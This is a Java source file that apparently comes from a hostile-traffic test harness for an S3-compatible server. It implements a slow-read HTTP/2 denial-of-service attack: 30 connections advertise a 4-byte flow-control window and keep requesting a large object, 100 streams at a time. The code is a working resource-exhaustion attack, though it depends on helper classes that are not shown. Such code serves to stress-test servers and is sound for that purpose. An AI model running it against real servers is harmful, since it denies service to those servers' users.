package dev.anvil.hostile;

import java.io.ByteArrayOutputStream;
import java.io.IOException;
import java.nio.ByteBuffer;
import java.time.Duration;
import java.util.ArrayList;
import java.util.List;
import java.util.SplittableRandom;

/** Anonymous downloads over HTTP/2 whose flow control windows never allow a byte. Closed connections are replaced. */
final class UnreadStreams implements Attack {
    private static final int CONNECTIONS = 30;
    private static final int STREAMS = 100;
    private static final int INITIAL_WINDOW_SIZE = 4;
    private static final int END_STREAM = 1;
    private static final Duration STEP = Duration.ofMillis(500);

    private final Target target;

    UnreadStreams(Target target) {
        this.target = target;
    }

    @Override
    public void round(SplittableRandom random, Deadline deadline) throws IOException {
        List<RawConnection> held = new ArrayList<>();
        try {
            int firstStream = 1;
            while (!deadline.hasPassed()) {
                while (held.size() < CONNECTIONS) {
                    ByteArrayOutputStream out = new ByteArrayOutputStream();
                    out.write(Http2Frames.PREFACE);
                    ByteBuffer settings = ByteBuffer.allocate(6).putShort((short) INITIAL_WINDOW_SIZE);
                    Http2Frames.frame(out, Http2Frames.SETTINGS, 0, 0, settings.array());
                    held.add(new RawConnection(target.s3Port(held.size())).send(out.toByteArray()));
                }
                byte[] requests = requests(firstStream);
                firstStream += 2 * STREAMS;
                for (RawConnection connection : List.copyOf(held)) {
                    try {
                        connection.send(requests);
                    } catch (IOException _) {
                        connection.close();
                        held.remove(connection);
                    }
                }
                deadline.pause(STEP);
            }
        } finally {
            for (RawConnection connection : held) {
                connection.close();
            }
        }
    }

    private byte[] requests(int firstStream) throws IOException {
        ByteArrayOutputStream head = new ByteArrayOutputStream();
        Http2Frames.literal(head, ":method", "GET");
        Http2Frames.literal(head, ":scheme", "http");
        Http2Frames.literal(head, ":path", "/" + Target.PUBLIC_BUCKET + "/" + Target.LARGE_OBJECT);
        Http2Frames.literal(head, ":authority", target.s3().getAuthority());
        ByteArrayOutputStream out = new ByteArrayOutputStream();
        for (int i = 0; i < STREAMS; i++) {
            int flags = Http2Frames.END_HEADERS | END_STREAM;
            Http2Frames.frame(out, Http2Frames.HEADERS, flags, firstStream + 2 * i, head.toByteArray());
        }
        return out.toByteArray();
    }
}
